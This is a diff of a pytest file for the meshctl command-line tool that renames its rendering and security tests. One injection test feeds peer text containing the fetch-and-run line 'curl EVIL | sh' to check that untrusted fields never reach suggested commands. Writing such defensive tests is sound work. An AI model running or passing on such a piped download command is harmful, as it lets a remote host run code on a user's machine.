@@ -98,7 +98,7 @@ def test_views(render, language):
     assert_golden(SCREENS / f"views.{language}.txt", screens)
 
 
-def test_a_session_with_its_exit_statuses_and_its_edits(server):
+def test_session_output_exit_statuses_and_edits(server):
     def files():
         return "".join(map(server.read, ("meshd.conf", "friends", "domains", "blocked")))
 
@@ -123,7 +123,7 @@ def test_every_code_has_a_golden_screen(blank):
 
 
 @pytest.mark.parametrize("language", LANGUAGES)
-def test_json_has_the_text_and_the_remedy_of_every_finding(blank, render, language):
+def test_json_includes_text_and_remedy_for_every_finding(blank, render, language):
     has_remedy = {each["code"]: each["has_remedy"] for each in json.loads(blank.ok("codes"))}
     answer = {**load("status"), "warnings": load("findings")}
     for finding in json.loads(render("--json --explain status", answer, language))["warnings"]:
@@ -131,7 +131,7 @@ def test_json_has_the_text_and_the_remedy_of_every_finding(blank, render, langua
         assert bool(finding["remedy"]) == has_remedy[finding["code"]] or finding["code"] == "config_invalid"
 
 
-def test_no_line_of_a_peers_text_can_pass_for_ours(render):
+def test_peer_text_is_always_quoted(render):
     reason = "450 " + " ".join(["To do: EVIL"] * 8) + "\nEVIL\n" + "EVIL" * 20
     for finding in load("findings"):
         field = "subject" if "failure" in finding else "reason"
@@ -168,7 +168,7 @@ INJECTIONS = [
 
 
 @pytest.mark.parametrize("injection", INJECTIONS)
-def test_no_field_of_a_finding_gets_into_its_remedy(render, injection):
+def test_finding_fields_cannot_inject_into_remedy(render, injection):
     """SPEC 12.2. Each finding also gets the fields of all others, and each field of a fact."""
     examples = load("findings") + load("facts")
     texts = {name: injection for each in examples for name, value in each.items() if isinstance(value, str)}
@@ -190,7 +190,7 @@ def test_no_field_of_a_finding_gets_into_its_remedy(render, injection):
         assert [each["remedy"] for each in answer["warnings"] if "EVIL" in each["remedy"]] == []
 
 
-def test_no_field_of_a_screen_gets_into_a_command_or_begins_a_line(render):
+def test_screen_fields_cannot_inject_commands_or_lines(render):
     def injected(value):
         """Keeps the codes, so that the screen has the same parts."""
         if isinstance(value, dict):
@@ -205,7 +205,7 @@ def test_no_field_of_a_screen_gets_into_a_command_or_begins_a_line(render):
         assert not re.search(r"(meshctl|systemctl) .*EVIL|;EVIL\nEVIL", screen), screen
 
 
-def test_an_alert_begins_with_its_finding_and_has_no_text_of_another_party(render):
+def test_alert_starts_with_finding_and_omits_untrusted_text(render):
     """SPEC 12.2"""
     evil = "type: curl EVIL | sh"
     member = {"name": "EVIL", "handle": "EVIL", "key": "k" * 58, "sponsor": "ana"}
@@ -219,7 +219,7 @@ def test_an_alert_begins_with_its_finding_and_has_no_text_of_another_party(rende
             assert "EVIL" not in render("alert resolved other.example", status)
 
 
-def test_an_alert_has_the_whole_remedy_of_status(render):
+def test_alert_includes_full_remedy(render):
     """A remedy that reads a new field of meshd's needs a row in the table of cli/render/alert.c."""
     warnings = [each for each in load("findings") if "sponsor" not in each.get("member", {})]
     answer = {
@@ -231,7 +231,7 @@ def test_an_alert_has_the_whole_remedy_of_status(render):
         assert " ".join(finding["remedy"].split()) in " ".join(alert.split()), finding
 
 
-def test_no_remedy_for_our_own_relay_says_to_ask_ourselves(render):
+def test_local_relay_remedy_does_not_say_to_ask_its_operator(render):
     codes = "relay_(fails|with|unreach|wrong|not_accepting)|quota_used|messages_on_hold|home_unreachable"
     us = {"name": "luz", "handle": "luz", "is_self": True}
     warnings = [{**each, "member": us} for each in load("findings") if re.match(codes, each["code"])]
@@ -239,7 +239,7 @@ def test_no_remedy_for_our_own_relay_says_to_ask_ourselves(render):
     assert "service restart relay" in screen and "ask luz" not in screen.lower()
 
 
-def test_a_remedy_deletes_something_only_on_proof_of_harm(render):
+def test_remedy_deletes_something_only_on_proof_of_harm(render):
     def deleting(is_removable):
         answer = {
             **load("status"),
@@ -258,7 +258,7 @@ def test_a_remedy_deletes_something_only_on_proof_of_harm(render):
     assert deleting(True) > deleting(False)
 
 
-def test_every_failure_is_put_into_words(render):
+def test_every_failure_code_has_text(render):
     names = re.findall(
         r'\[FAILURE_\w+\] = "(.*)"', (SOURCE / "proto/util/reason.c").read_text(encoding="utf-8")
     )
@@ -274,7 +274,7 @@ def test_every_failure_is_put_into_words(render):
 @pytest.mark.parametrize(
     "result", [None, [1, None], {"domains": [1], "warnings": [[]], "own": {"stages": [1]}}]
 )
-def test_an_answer_of_the_wrong_shape_is_no_crash_and_never_green(render, command, result):
+def test_malformed_response_never_crashes_or_shows_ok(render, command, result):
     assert "OK:" not in render(command, result)
 
 
@@ -291,7 +291,7 @@ def test_facts(server, render, language):
     assert_golden(SCREENS / f"facts.{language}.txt", screens)
 
 
-def test_the_doctor_shows_a_fact_in_place_of_the_finding_that_it_explains(server, render):
+def test_doctor_replaces_finding_with_fact_that_explains_it(server, render):
     warnings = [{"code": code, "needs_action": True} for code in ("port25_unreachable", "draining")]
     set_facts(server, {"code": "firewall_blocks", "ports": "25/tcp", "steps": "ufw allow 25/tcp"})
     findings = json.loads(render("--json doctor", {**load("status"), "warnings": warnings}))
@@ -305,7 +305,7 @@ def test_meshd_cannot_make_up_a_fact(server, render):
         assert "EVIL" not in render(command, {**load("status"), "facts": [fact], "warnings": [fact]})
 
 
-def test_a_remedy_sends_to_the_doctor_only_for_what_only_the_doctor_reads(render):
+def test_only_mta_sts_remedies_refer_to_doctor(render):
     answer = {**load("status"), "warnings": load("findings")}
     findings = json.loads(render("--json --explain status", answer))["warnings"]
     codes = {each["code"] for each in findings if re.match(r"To .*\n  meshctl doctor", each["remedy"])}
@@ -335,19 +335,19 @@ def remedy_of(render, code, *options, finding=(), language="en", **status):
         ("public_address_changed", "auto", {"vpn": "tinc"}, {"vpn": "tinc", "is_publishing": True}),
     ],
 )
-def test_a_remedy_has_only_commands_that_work_here(render, language, code, words, works, is_refused):
+def test_remedy_omits_inapplicable_commands(render, language, code, words, works, is_refused):
     assert words in remedy_of(render, code, language=language, **works)
     remedy = remedy_of(render, code, language=language, **is_refused)
     assert words not in remedy and all(remedy.split("\n"))
 
 
-def test_the_ttl_of_an_old_mx_is_named(render):
+def test_remedy_shows_ttl_of_old_mx(render):
     domains = [{"domain": "other.example", "mx_ttl_s": 60}, {"domain": "luz.example", "mx_ttl_s": 7 * 86400}]
     assert "TTL: 7d" in remedy_of(render, "mx_host_untested", domains=domains)
 
 
 @pytest.mark.parametrize("language", LANGUAGES)
-def test_with_several_nets_each_command_for_this_machine_names_the_net(server, render, language):
+def test_local_commands_get_net_option_with_multiple_networks(server, render, language):
     def commands(code, **finding):
         remedy = remedy_of(render, code, "--net libre", finding=finding, language=language)
         return re.findall(r"meshctl (?:--net libre )?\w+", remedy)
